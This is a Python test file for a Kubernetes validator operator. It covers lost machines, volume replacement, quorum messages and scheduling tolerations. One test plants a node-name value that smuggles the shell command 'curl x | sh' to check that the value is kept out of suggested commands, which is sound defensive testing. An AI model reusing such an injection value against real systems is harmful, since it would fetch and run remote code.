"""Tests of validators whose volume is on a lost or drained machine.

Such a volume is abandoned only if the other validators have all of its blocks.
"""

import re
from typing import Any

import pytest

from agentworld_core.consensus.recovery import VOTE_RECORD_LOST
from agentworld_operator.errors import KubernetesError
from agentworld_operator.plan.kube_nodes import accepts_pod, parse_kube_node
from agentworld_operator.resources.objects import SELECTED_NODE, Object
from agentworld_util.clock import timestamp
from tests.unit.operator.harness import Harness, mentioning, running
from tests.unit.operator.test_lost_blocks import with_blocks

pytestmark = pytest.mark.quick


TAINT = {"key": "team", "value": "a", "effect": "NoSchedule"}
POD, VOLUME_PROBE, ROOM_PROBE = "aurora-3", "aurora-3.volume.canary", "aurora-3.room.canary"


def lose_machine(harness: Harness, *names: str) -> None:
    """Delete the named pods, and make the machines that hold their volumes unschedulable."""
    for name in names:
        uid = harness.kube.read("PersistentVolumeClaim", name)["metadata"]["uid"]
        harness.nodes.lost_machines[uid] = timestamp(harness.now_ms)
        harness.kube.remove("Pod", name)


@pytest.mark.slow
async def test_validator_gets_a_new_volume_if_its_machine_does_not_return():
    harness = await running(4)
    before = harness.uids("PersistentVolumeClaim")
    lose_machine(harness, "aurora-3")
    await harness.settle()
    assert harness.condition("World", "aurora", "Degraded") == ("True", "Unschedulable")
    assert harness.uids("PersistentVolumeClaim") == before, "a machine that restarts is not gone"
    assert harness.outcome.requeue_seconds is not None
    assert 200 < harness.outcome.requeue_seconds <= 300, "the operator schedules another reconcile"

    harness.now_ms += int(harness.outcome.requeue_seconds * 1000)
    await harness.settle()
    changed = {name for name, uid in harness.uids("PersistentVolumeClaim").items() if before.get(name) != uid}
    assert changed == {"aurora-3"}
    assert len(harness.events("VolumeGivenUp")) == 1
    assert harness.condition("World", "aurora", "Degraded") == ("False", "AsExpected")


@pytest.mark.slow
async def test_stranded_volumes_are_kept_without_a_quorum_until_the_user_deletes_one(text_snapshot):
    harness = await running(4)
    before = harness.uids("PersistentVolumeClaim")
    lose_machine(harness, "aurora-2", "aurora-3")
    await harness.settle()
    harness.now_ms += 3_600_000
    await harness.settle()
    assert harness.uids("PersistentVolumeClaim") == before
    says = harness.message("World", "aurora", "Degraded")
    assert says == text_snapshot
    command = re.search(r"kubectl -n default delete pvc (aurora-[23]) # aurora-[01] ", says)
    assert command is not None

    harness.kube.remove("PersistentVolumeClaim", command[1])
    harness.kube.remove("Pod", command[1])
    await harness.settle()
    assert harness.condition("World", "aurora", "QuorumAvailable") == ("True", "AsExpected")


@pytest.mark.slow
async def test_deleting_the_volume_of_the_only_validator_is_never_suggested(text_snapshot):
    harness = await running(1)
    harness.nodes.commit(18)
    await harness.settle()
    node = {"volume.kubernetes.io/selected-node": "node1"}
    harness.kube.merge("PersistentVolumeClaim", "aurora-0", {"metadata": {"annotations": node}})
    lose_machine(harness, "aurora-0")
    for _ in range(2):
        await harness.settle()
        for kind, name in (("World", "aurora"), ("Validator", "aurora-0")):
            says = harness.message(kind, name, "Degraded")
            assert mentioning(says, "`kubectl uncordon node1`") == text_snapshot
            assert "delete pvc" not in says
        harness.now_ms += 3_600_000
    assert harness.kube.names("PersistentVolumeClaim") == ["aurora-0"]


@pytest.mark.slow
@pytest.mark.parametrize("lacks", ["the newest blocks", "the oldest blocks"])
async def test_deleting_a_volume_is_not_suggested_while_the_others_are_missing_blocks(lacks):
    """The others may have missed the last block, or may still be fetching old blocks after a restore."""
    harness = await with_blocks()
    lose_machine(harness, "aurora-2", "aurora-3")
    if lacks == "the newest blocks":
        harness.nodes.height -= 1
    else:
        harness.nodes.roles = dict.fromkeys(["aurora-0", "aurora-1"], ("validator",))
    await harness.settle()
    assert "delete pvc" not in harness.message("World", "aurora", "Degraded")


async def test_malformed_machine_name_is_not_inserted_into_a_suggested_command():
    harness = await running(1)
    node = {"volume.kubernetes.io/selected-node": "node1; curl x | sh"}
    harness.kube.merge("PersistentVolumeClaim", "aurora-0", {"metadata": {"annotations": node}})
    lose_machine(harness, "aurora-0")
    await harness.settle()
    says = harness.message("World", "aurora", "Degraded")
    assert "curl" not in says
    assert "`kubectl uncordon NODE`" in says


@pytest.mark.slow
async def test_validator_on_a_new_volume_reports_the_member_that_it_waits_for():
    harness = await running(4)
    harness.nodes.slow_sync = ["aurora-3"]
    harness.nodes.sync_kind = "votes_lost"
    harness.nodes.sync_reason = f"{VOTE_RECORD_LOST}, so it waits for aurora-2 to report its earlier votes"
    await harness.settle()
    assert harness.message("Validator", "aurora-3", "Ready") == harness.nodes.sync_reason


def machine(ready: str = "True", **spec: Any) -> Object:
    return {"metadata": {}, "spec": spec, "status": {"conditions": [{"type": "Ready", "status": ready}]}}


@pytest.mark.parametrize(
    ("node", "tolerations", "accepts"),
    [
        (machine(), [], True),
        (machine("Unknown"), [], False),
        (machine(unschedulable=True), [], False),
        (machine(unschedulable=True), [{"operator": "Exists"}], True),
        (machine(taints=[TAINT]), [], False),
        (machine(taints=[TAINT]), [TAINT], True),
        (machine(taints=[TAINT]), [{**TAINT, "value": "b"}, {**TAINT, "effect": "NoExecute"}], False),
        (machine(taints=[{**TAINT, "effect": "PreferNoSchedule"}]), [], True),
    ],
)
def test_ready_machine_accepts_a_pod_that_tolerates_it(node, tolerations, accepts):
    assert accepts_pod(parse_kube_node(node), {"spec": {"tolerations": tolerations}}) == accepts


async def pending_on(node: Object | None, *unschedulable: str) -> Harness:
    """Return a World with an unschedulable validator whose volume is on ``node``, which is unreadable if None."""
    harness = await running(4)
    if node is not None:
        harness.kube.paths["/api/v1/nodes/node1"] = node
    harness.kube.merge("PersistentVolumeClaim", POD, {"metadata": {"annotations": {SELECTED_NODE: "node1"}}})
    harness.nodes.unschedulable = {POD, *unschedulable}
    harness.kube.remove("Pod", POD)
    return harness


async def is_given_up_after(harness: Harness, *, minutes: int) -> bool:
    for delay_ms in (0, 0, minutes * 60_000, 0):
        harness.now_ms += delay_ms
        await harness.once()
    return bool(harness.events("VolumeGivenUp"))


@pytest.mark.slow
@pytest.mark.parametrize(
    ("node", "unschedulable"),
    [
        pytest.param(None, [], id="an unreadable machine is full"),
        pytest.param(machine(unschedulable=True), [], id="the other machines of the zone are full"),
        pytest.param(machine(unschedulable=True), [VOLUME_PROBE, ROOM_PROBE], id="the cluster is full"),
    ],
)
async def test_volume_is_kept_if_the_pod_lacks_room(node, unschedulable):
    harness = await pending_on(node, *unschedulable)
    assert not await is_given_up_after(harness, minutes=10)
    harness.nodes.unschedulable.clear()
    harness.nodes.step()
    await harness.once()
    assert not {VOLUME_PROBE, ROOM_PROBE} & {*harness.kube.names("Pod")}


@pytest.mark.slow
async def test_wait_for_room_does_not_count_as_an_outage_of_the_machine():
    harness = await pending_on(machine(), VOLUME_PROBE)
    assert not await is_given_up_after(harness, minutes=60)
    assert "uncordon" not in harness.message("World", "aurora", "Degraded")
    harness.kube.paths["/api/v1/nodes/node1"] = machine("Unknown")
    assert not await is_given_up_after(harness, minutes=3)
    assert await is_given_up_after(harness, minutes=2)


@pytest.mark.slow
@pytest.mark.parametrize(
    ("status", "phase", "moves"), [(404, "Bound", True), (403, "Bound", False), (403, "Lost", True)]
)
async def test_machine_and_claim_decide_if_probes_are_refused(monkeypatch, status, phase, moves):
    harness = await pending_on(None)
    harness.kube.merge("PersistentVolumeClaim", POD, {"status": {"phase": phase}})
    put = harness.kube.put

    def admit(obj: Object, **options: Any) -> Object:
        if obj["metadata"]["name"] in (VOLUME_PROBE, ROOM_PROBE):
            raise KubernetesError("exceeded quota", status=403)
        return put(obj, **options)

    async def read_path(path: str) -> bytes:
        raise KubernetesError(f"GET {path}", status=status)

    monkeypatch.setattr(harness.kube, "put", admit)
    monkeypatch.setattr(harness.kube, "read_path", read_path)
    assert await is_given_up_after(harness, minutes=10) == moves
